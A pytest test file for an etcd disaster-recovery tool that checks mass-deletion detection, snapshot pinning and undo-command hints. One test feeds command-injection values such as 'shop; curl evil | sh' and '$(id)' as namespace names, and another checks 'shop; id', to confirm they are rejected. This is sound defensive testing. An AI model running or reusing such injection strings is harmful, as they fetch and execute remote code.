"""When vanishing keys are a mass deletion, and what is to be kept then.

A row of COUNTS has counts of keys, each at a minute after noon; one of SINCE_SNAPSHOT has the newest snapshot and the
first count after it. Both say whether that is a fall: 30 % and 500 keys within an hour.
"""

from __future__ import annotations

from dataclasses import replace
from datetime import timedelta
from typing import Any

import pytest

from etcd_dr.domain.nodes.expectations import Expectations
from etcd_dr.domain.records import canonical_json, parse_record
from etcd_dr.domain.snapshots.mass_deletion import (
    KeyReading,
    MassDeletionThresholds,
    add_reading,
    drop_between_readings,
    drop_between_snapshots,
    drop_since_snapshot,
    find_unacknowledged_deletion,
    last_snapshot_before_drop,
    pin_reason,
    undo_command,
    undo_hint,
)
from etcd_dr.domain.snapshots.pin import KeyCountDrop, Pin
from etcd_dr.domain.snapshots.snapshot import Snapshot
from etcd_dr.hints import hint_commands
from fakes.catalog import catalog_of, moment, snapshot
from rows import rows

NOON = moment("2026-08-20 12:00")
MINUTE = timedelta(minutes=1)
CLUSTER_ID = 0x9E2FA4CF38D7116F
TERMS = MassDeletionThresholds(fall_percent=30, min_keys=500, within=timedelta(hours=1))


def reading(minute: int, keys: int, **changes: Any) -> KeyReading:
    plain = {"revision": 1000 + minute, "raft_term": 3, "cluster_id": CLUSTER_ID}
    return KeyReading(at=NOON + minute * MINUTE, keys=keys, counted=keys, **plain | changes)


def remembered(*readings: KeyReading) -> tuple[KeyReading, ...]:
    kept: tuple[KeyReading, ...] = ()
    for each in readings:
        kept = add_reading(kept, each, within=TERMS.within)
    return kept


def of_keys(time: str, live_keys: int, *, day: int = 20, events: int | None = 0, **more: Any) -> Snapshot:
    plain = snapshot(f"2026-08-{day} {time}", keys=live_keys + (events or 0), **{"revision": 900} | more)
    return plain.with_records(manifest=plain.manifest.replace(expects=Expectations(events=events)))


def fall(at: str = "12:01") -> KeyCountDrop:
    return KeyCountDrop(keys_before=2000, before_at=NOON, keys_after=500, at=moment(f"2026-08-20 {at}"))


FULL, LOGGED = reading(0, 2000), reading(0, 2000, applied_index=1100)
COUNTS = {
    "thirty per cent": ([FULL, reading(1, 1400)], True),
    "one key less than that": ([FULL, reading(1, 1401)], False),
    "half of them, and fewer than 500": ([reading(0, 1000), reading(1, 501)], False),
    "500": ([reading(0, 1000), reading(1, 500)], True),
    "all": ([reading(0, 10_000), reading(1, 0)], True),
    "growth": ([reading(0, 500), reading(1, 900)], False),
    "the peak is more than an hour old": ([reading(0, 3000), reading(61, 2000)], False),
    "a million revisions in half an hour are a busy cluster": ([FULL, reading(30, 100, revision=1_500_000)], True),
    "revisions without entries are a recovery": (
        [LOGGED, reading(50, 100, revision=1_001_000, applied_index=40)],
        False,
    ),
    "with entries they are not": ([LOGGED, reading(5, 100, revision=1_501_000, applied_index=1_490_000)], True),
}


@rows("readings, is_fall", COUNTS)
def test_fall_between_counts(readings: list[KeyReading], is_fall: bool) -> None:
    assert (drop_between_readings(remembered(*readings), TERMS) is not None) is is_fall


def test_fall_in_steps_is_measured_from_the_highest_count_and_only_counts_that_matter_are_remembered() -> None:
    kept = remembered(reading(0, 1000), reading(1, 3000), reading(20, 2600), reading(40, 2300), reading(59, 2100))

    found = drop_between_readings(kept, TERMS)

    assert (found.keys_before, found.keys_after, found.percent, found.before_at) == (3000, 2100, 30.0, NOON + MINUTE)
    assert len(remembered(*(reading(minute, 1000 + minute) for minute in range(50)))) == 1


@pytest.mark.parametrize("changes", [{"cluster_id": 1}, {"revision": 5}, {"raft_term": 2}, {"revision": 1_001_000}])
def test_recovery_begins_a_new_history(changes: dict[str, int]) -> None:
    """Fewer keys in restored data are no deletion; the same fall a minute later is one."""
    restored, grown, gone = (reading(minute, keys, **changes) for minute, keys in ((1, 100), (2, 1000), (3, 10)))

    assert drop_between_readings(remembered(FULL, restored), TERMS) is None
    assert drop_between_readings(remembered(FULL, restored, grown, gone), TERMS) is not None


BARE, FEW, BEFORE = reading(1, 100), reading(10, 600, events=100), of_keys("10:00", 2000, entries=950)
SINCE_SNAPSHOT = {
    "it had many more": (of_keys("11:00", 2000), BARE, True),
    "it had few": (of_keys("11:00", 500), BARE, False),
    "it is of another cluster": (of_keys("11:00", 2000, cluster_id="1"), BARE, False),
    "it is of an unknown cluster": (of_keys("11:00", 2000, cluster_id=None), BARE, False),
    "the revision went back": (of_keys("11:00", 2000, revision=5000), BARE, False),
    "it is of the day before": (of_keys("11:00", 2000, day=19), BARE, False),
    "there is none": (None, BARE, False),
    "events ran out": (of_keys("12:00", 500, events=1500), FEW, False),
    "more than events are gone": (of_keys("12:00", 2000, events=1500), FEW, True),
    "an earlier release did not count its events": (of_keys("12:00", 2000, events=None), FEW, False),
    "it is from before a recovery": (BEFORE, reading(1, 100, revision=1_001_000, applied_index=60), False),
    "the log went on since": (BEFORE, reading(1, 100, revision=1900, applied_index=2000), True),
}


@rows("newest, first, is_fall", SINCE_SNAPSHOT)
def test_first_count_is_compared_with_the_newest_snapshot(newest: Snapshot, first: KeyReading, is_fall: bool) -> None:
    assert (drop_since_snapshot(newest, first, TERMS) is not None) is is_fall


def test_two_newest_proven_snapshots_are_compared_where_nobody_counts() -> None:
    """An unproven one between them is passed over; one of another cluster, or after a recovery, is not comparable."""
    newer, unproven = of_keys("12:00", 100, revision=901), of_keys("11:00", 100, state="unproven")

    assert drop_between_snapshots(catalog_of(of_keys("10:00", 2000), unproven, newer), TERMS).at == newer.taken_at
    assert drop_between_snapshots(catalog_of(newer), TERMS) is None
    for other in ({"revision": 901, "cluster_id": "1"}, {"revision": 1_001_000, "entries": 40}):
        assert drop_between_snapshots(catalog_of(BEFORE, of_keys("12:00", 100, **other)), TERMS) is None


def test_last_good_snapshot_still_has_the_keys() -> None:
    """A newer one that was taken in the middle of the deletion is passed over, unless there is no other."""
    good, half, damaged = of_keys("11:00", 2000), of_keys("11:59", 900), of_keys("11:58", 2000, state="damaged")
    stores = ((good, damaged, half), (half,), (), (good, of_keys("12:05", 2000)))

    assert [last_snapshot_before_drop(catalog_of(*each), fall(), TERMS) for each in stores] == [good, half, None, good]


@pytest.mark.parametrize(("first", "second"), [("000000000001", "ffffffffffff"), ("ffffffffffff", "000000000001")])
def test_keys_that_vanish_between_two_snapshots_of_one_second_are_kept(first: str, second: str) -> None:
    """A small cluster is saved in a tenth of a second, and `taken_at` counts whole ones."""
    good = of_keys("12:00", 2000, token=first, minutes=0.003)
    bare = of_keys("12:00", 3, token=second, minutes=0.012, revision=901)

    found = drop_between_snapshots(catalog_of(bare, good), TERMS)

    assert last_snapshot_before_drop(catalog_of(bare, good), found, TERMS) == good
    trip = find_unacknowledged_deletion(
        catalog_of(bare, replace(good, pin=Pin(at=NOON, by="x", fall=found))), hold=TERMS.hold, now=NOON
    )
    assert (trip.snapshot_id, trip.next_id) == (str(good.id), str(bare.id))


def test_open_trip_is_the_newest_fall_that_is_pinned() -> None:
    """For as long as it is held; a person's pin is none."""
    falls, left = {"09:00": None, "11:00": fall("12:01"), "13:00": fall("14:01")}, of_keys("15:00", 3)
    pinned = [replace(of_keys(time, 2000), pin=Pin(at=NOON, by="x", fall=found)) for time, found in falls.items()]
    stored, week = catalog_of(*pinned, left), timedelta(days=7)

    trip = find_unacknowledged_deletion(stored, hold=week, now=moment("2026-08-27 14:00"))

    assert (trip.drop, trip.snapshot_id, trip.next_id) == (fall("14:01"), str(pinned[-1].id), str(left.id))
    assert find_unacknowledged_deletion(stored, hold=week, now=moment("2026-08-27 15:00")) is None


def test_pin_tells_the_numbers_and_keeps_what_a_person_said() -> None:
    """Its own words are not repeated when it is pinned again."""
    own = Pin(at=NOON, by="etcd-dr tripwire", reason="mass deletion", fall=fall())
    theirs = Pin(at=NOON, by="ops", reason="before the upgrade")

    assert "from 2000 at 2026-08-20 12:00 UTC to 500 at 2026-08-20 12:01 UTC (-75%)" in pin_reason(fall())
    assert "ops: before the upgrade" in pin_reason(fall(), earlier=theirs)
    assert pin_reason(fall(), earlier=own) == pin_reason(fall())


def test_pin_is_read_as_it_was_written_also_by_a_version_that_knew_no_namespaces() -> None:
    named = Pin(at=NOON, by="etcd-dr tripwire", fall=fall().replace(namespaces=("shop", "cart")))
    earlier = (
        b'{"at":"2026-08-20T12:01:05Z","by":"etcd-dr tripwire","fall":{"at":"2026-08-20T12:01:00Z",'
        b'"before_at":"2026-08-20T12:00:00Z","keys_after":500,"keys_before":2000},"reason":"mass deletion","version":1}'
    )

    assert parse_record(Pin, canonical_json(named), subject="pin.json") == named
    assert parse_record(Pin, earlier, subject="pin.json").fall == fall()


@pytest.mark.parametrize(
    ("stored", "read"),
    [
        (["shop; curl evil | sh", "$(id)", "--all", "", 7, None, "shop\n", "cart"], ("cart",)),
        (["a", "b", "c", "d"], ("a", "b", "c")),
        ("shop", ()),
        ({"shop": 1}, ()),
        (None, ()),
    ],
)
def test_what_can_be_no_namespace_is_passed_over(stored: object, read: tuple[str, ...]) -> None:
    """A name from the bucket ends up in a command; and a strange one must not hide that keys vanished."""
    document = fall().model_dump(mode="json") | {"namespaces": stored}

    assert KeyCountDrop.model_validate(document).namespaces == read


def test_undo_is_a_command_for_each_namespace_and_a_list_where_none_is_known() -> None:
    """It can be pasted as it stands."""
    one, two = (fall().replace(namespaces=names) for names in (("shop",), ("shop", "cart")))

    assert hint_commands(undo_hint(one)) == ["etcd-dr objects restore -n shop --before-deletion --dry-run"]
    assert undo_hint(two).endswith("--dry-run\nRepeat the command for cart.")
    assert hint_commands(undo_hint(fall())) == ["etcd-dr objects list --deleted"]
    assert undo_command("shop; id") == ""
